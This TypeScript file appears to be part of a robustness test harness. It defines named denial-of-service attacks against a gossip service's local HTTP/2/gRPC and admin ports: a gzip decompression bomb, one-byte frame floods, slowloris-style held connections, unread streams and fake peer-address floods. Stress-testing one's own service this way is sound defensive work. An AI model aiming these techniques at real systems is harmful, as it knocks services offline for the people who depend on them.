// Attacks that need only network access to a peer's port or admin port. The attacker does not have the admin token.

import { connect as connectHttp2 } from "node:http2";
import { gzipSync } from "node:zlib";
import { framed } from "../sockets/transport/http2-caller.js";
import { peerData } from "../support/wire.js";
import type { Attack, Round } from "./attack.js";
import {
  ATTACKS,
  begin,
  data,
  inData,
  LINK,
  open,
  SHARE_DATA,
  withHttp2Connection,
  writeMany,
} from "./http2-attacks.js";

const MEBIBYTE = 1_024 * 1_024;

/** Creates an attack that repeats `act` in `count` concurrent loops. */
function repeatConcurrently(
  count: number,
  act: (round: Round, index: number) => Promise<void>,
): Attack {
  return async (round) => {
    const one = async (index: number): Promise<void> => {
      while (!round.isOver()) {
        await act(round, index);
        await round.wait(5);
      }
    };
    await Promise.all(Array.from({ length: count }, (_, index) => one(index)));
    return undefined;
  };
}

/** Creates an attack that keeps opening connections, writes `first` to each connection, and never closes any. */
function holds(count: number, of: "port" | "adminPort", first = ""): Attack {
  return async (round) => {
    while (!round.isOver()) {
      const opened = await Promise.all(
        Array.from({ length: count / 8 }, () => open(round.target[of])),
      );
      if (first !== "") for (const socket of opened) socket?.write(first);
      await round.wait(100);
    }
    return undefined;
  };
}

/** Creates an attack that opens `count` HTTP/2 streams and writes `body` to each, but never reads or ends them. */
function streams(
  of: "port" | "adminPort",
  path: string,
  count: number,
  body: Buffer,
  type = "application/grpc",
): Attack {
  return async (round) => {
    const refused = new Set<number>();
    for (let each = 0; each < count / 50 && !round.isOver(); each += 1) {
      const session = connectHttp2(`http://127.0.0.1:${round.target[of]}`);
      session.on("error", () => {});
      for (let index = 0; index < 50; index += 1) {
        const headers = { ":method": "POST", ":path": path, "content-type": type, te: "trailers" };
        const stream = session.request(headers);
        stream.on("error", () => refused.add(index));
        stream.write(body);
      }
      await round.wait(50);
    }
    await round.wait(Number.POSITIVE_INFINITY);
    return undefined;
  };
}

/** The HTTP/2 attacks, each wrapped to repeat until the time allowed for the attack runs out. */
const REPEATED = Object.fromEntries(
  Object.entries(ATTACKS).map(([name, attack]): [string, Attack] => [
    name,
    async (round) => {
      while (!round.isOver()) await attack(round.target.port, round.random);
      return undefined;
    },
  ]),
);

const bomb = (): Buffer =>
  framed(gzipSync(Buffer.alloc(4 * MEBIBYTE - 64)), { isCompressed: true });
const ADMIN = "/gossip.admin.v1.AdminService";

/** The attacks on open ports, by name. */
export const PORT_ATTACKS: Readonly<Record<string, Attack>> = {
  ...REPEATED,
  "a message in frames of one byte": repeatConcurrently(8, ({ target }) =>
    withHttp2Connection(target.port, async (socket) => {
      const prefix = Buffer.alloc(5);
      prefix.writeUInt32BE(4 * MEBIBYTE - 1, 1);
      await writeMany(socket, 1, () => Buffer.concat([begin(1, LINK), data(1, prefix)]));
      await writeMany(socket, 500_000, () => data(1, Buffer.of(1)));
    }),
  ),
  "4 KB that inflate to 4 MiB, without a hello": repeatConcurrently(20, ({ target }) =>
    withHttp2Connection(target.port, async (socket) => {
      const start = begin(1, LINK, { "grpc-encoding": "gzip" });
      const message = inData(1, bomb());
      await writeMany(socket, 1, () => start);
      await writeMany(socket, 500, () => message);
    }),
  ),
  "4,096 connections that say nothing": holds(4_096, "port"),
  "watches of the health that take all places": streams(
    "port",
    "/grpc.health.v1.Health/Watch",
    200,
    framed(Buffer.alloc(0)),
  ),
  "reflection requests without end": streams(
    "port",
    "/grpc.reflection.v1.ServerReflection/ServerReflectionInfo",
    200,
    Buffer.concat(Array.from({ length: 200 }, () => framed(Buffer.of(0x3a, 0)))),
  ),
  "exchanges of the legacy protocol that tell of addresses without end": repeatConcurrently(
    4,
    async ({ target, random }) =>
      withHttp2Connection(target.port, async (socket) => {
        await writeMany(socket, 1, () => begin(1, SHARE_DATA));
        await writeMany(socket, 16_000, () => {
          const addr = `127.${1 + Math.floor(random() * 9)}.${Math.floor(random() * 256)}.1:9`;
          return data(1, framed(peerData({ addr, version: 1 })));
        });
      }),
  ),
  "admin: requests that never end": streams(
    "adminPort",
    `${ADMIN}/SetInfo`,
    360,
    Buffer.alloc(MEBIBYTE - 10, 32),
    "application/json",
  ),
  "admin: connections that say nothing": holds(2_048, "adminPort"),
  "admin: headers that never end": holds(2_048, "adminPort", "GET /v1/info HTTP/1.1\r\nx: "),
  "admin: watches that nobody reads": streams(
    "adminPort",
    `${ADMIN}/WatchMembers`,
    200,
    framed(Buffer.alloc(0)),
  ),
  "admin: metrics without end": repeatConcurrently(20, async ({ target }) => {
    await fetch(`http://127.0.0.1:${target.adminPort}/metrics`).then(
      (answer) => answer.arrayBuffer(),
      () => {},
    );
  }),
};
